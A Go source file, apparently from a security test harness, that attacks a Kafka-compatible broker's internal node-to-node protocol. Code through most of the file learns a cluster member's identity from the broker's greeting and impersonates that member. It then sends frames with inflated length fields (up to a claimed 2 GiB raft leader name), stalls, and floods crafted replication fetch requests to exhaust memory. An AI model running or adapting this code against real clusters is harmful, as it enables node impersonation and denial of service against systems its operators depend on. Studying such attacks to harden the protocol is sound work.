//go:build linux

package main

import (
	"context"
	"encoding/binary"
	"encoding/json"
	"fmt"
	"io"
	"net"

	"github.com/twmb/franz-go/pkg/kadm"
	"github.com/twmb/franz-go/pkg/kgo"
)

// The node-to-node protocol, as far as a stranger needs it: "ISTP", version, kind and
// length, then JSON. docs/formats/identity.md has it whole.
const (
	nodeRaftStream = 1
	nodeControl    = 2
	nodeFetches    = 3
	prefaceSize    = 8
	fetchHeadSize  = 13 // of a fetch: lengths of entries and records, number, status
)

// welcome is what a node answers to a hello. It tells everybody who it is, so that a
// stranger can say to be that node itself.
type welcome struct {
	By      json.RawMessage `json:"by"`
	Refusal json.RawMessage `json:"refusal"`
}

// greet opens a connection of a kind as the node that from describes.
func greet(ctx context.Context, v *victim, kind byte, from json.RawMessage) (net.Conn, welcome, error) {
	var answer welcome
	c, err := connect(ctx, v.raft)
	if err != nil {
		return nil, answer, err
	}
	hello, err := json.Marshal(map[string]json.RawMessage{"from": from})
	if err != nil {
		return nil, answer, err
	}
	b := append([]byte("ISTP"), 1, kind, 0, 0)
	binary.BigEndian.PutUint16(b[6:], uint16(len(hello)))
	head := make([]byte, prefaceSize)
	if _, err = c.Write(append(b, hello...)); err == nil {
		_, err = io.ReadFull(c, head)
	}
	if err == nil {
		text := make([]byte, binary.BigEndian.Uint16(head[6:]))
		if _, err = io.ReadFull(c, text); err == nil {
			err = json.Unmarshal(text, &answer)
		}
	}
	if err != nil {
		c.Close()
		return nil, answer, err
	}
	return c, answer, nil
}

// nodeConnect opens a connection that the broker takes for one of a member.
func nodeConnect(ctx context.Context, v *victim, kind byte) (net.Conn, error) {
	c, answer, err := greet(ctx, v, kind, v.member)
	if err == nil && len(answer.Refusal) > 0 {
		c.Close()
		return nil, fmt.Errorf("the broker refused a caller that says to be %s: %s", v.member, answer.Refusal)
	}
	return c, err
}

// asMember is a client that opens a connection of a kind with nodeConnect.
func asMember(kind byte, do behaviour) func(context.Context, *victim) error {
	return func(ctx context.Context, v *victim) error {
		c, err := nodeConnect(ctx, v, kind)
		if err != nil {
			return err
		}
		defer c.Close()
		return do(ctx, v, c)
	}
}

// passes learns whom to pass for, and makes sure that it works.
func passes(ctx context.Context, v *victim) error {
	c, answer, err := greet(ctx, v, nodeControl, json.RawMessage("{}"))
	if err != nil {
		return err
	}
	c.Close()
	v.member = answer.By
	if c, err = nodeConnect(ctx, v, nodeFetches); err != nil {
		return err
	}
	return c.Close()
}

func nodeCall(ctx context.Context, _ *victim, c net.Conn) error {
	const size = 16 << 20
	return stall(ctx, c, binary.BigEndian.AppendUint32(nil, size), size-1)
}

// fetchHead opens a request of a replication session with a number of bytes of entries.
func fetchHead(entries int) []byte {
	return append(binary.BigEndian.AppendUint32(nil, uint32(entries)), make([]byte, fetchHeadSize-4)...)
}

func nodePositions(ctx context.Context, _ *victim, c net.Conn) error {
	const entries = 60 << 20
	return stall(ctx, c, fetchHead(entries), entries-1)
}

// fillAndPass also makes the request for everything from the start. The one node has no
// follower that a stranger could pass for, so that what comes back has no records.
func fillAndPass(ctx context.Context, v *victim) error {
	if err := fill(ctx, v); err != nil {
		return err
	}
	if err := passes(ctx, v); err != nil {
		return err
	}
	c, err := kgo.NewClient(kgo.SeedBrokers(v.kafka))
	if err != nil {
		return err
	}
	defer c.Close()
	topics, err := kadm.NewClient(c).ListTopics(ctx, bigTopic)
	if err != nil {
		return err
	}
	topic := topics[bigTopic]
	b := binary.BigEndian.AppendUint32(nil, 64<<20) // bytes of the answer
	b = binary.BigEndian.AppendUint32(b, 500)       // ms to wait
	b = binary.BigEndian.AppendUint32(b, uint32(len(topic.Partitions)))
	b = binary.BigEndian.AppendUint32(b, 0)
	for _, p := range topic.Partitions.Sorted() {
		b = append(b, topic.ID[:]...)
		b = binary.BigEndian.AppendUint32(b, uint32(p.Partition))
		b = binary.BigEndian.AppendUint32(b, uint32(p.LeaderEpoch))
		b = append(b, make([]byte, 4+8+8)...) // epoch, offset and start of the follower's log
		b = binary.BigEndian.AppendUint32(b, 64<<20)
	}
	v.everything = append(fetchHead(len(b)), b...)
	return nil
}

func nodeFetch(_ context.Context, v *victim, c net.Conn) error {
	return flood(c, v.everything)
}

// nodeRaft begins a message to the raft library: entries for the log, whose leader's
// name says to be 2 GiB long.
func nodeRaft(ctx context.Context, _ *victim, c net.Conn) error {
	message := append([]byte{0, 0x81, 0xa6}, "Leader"...)
	return stall(ctx, c, append(message, 0xc6, 0x7f, 0xff, 0xff, 0xff), 16<<20)
}
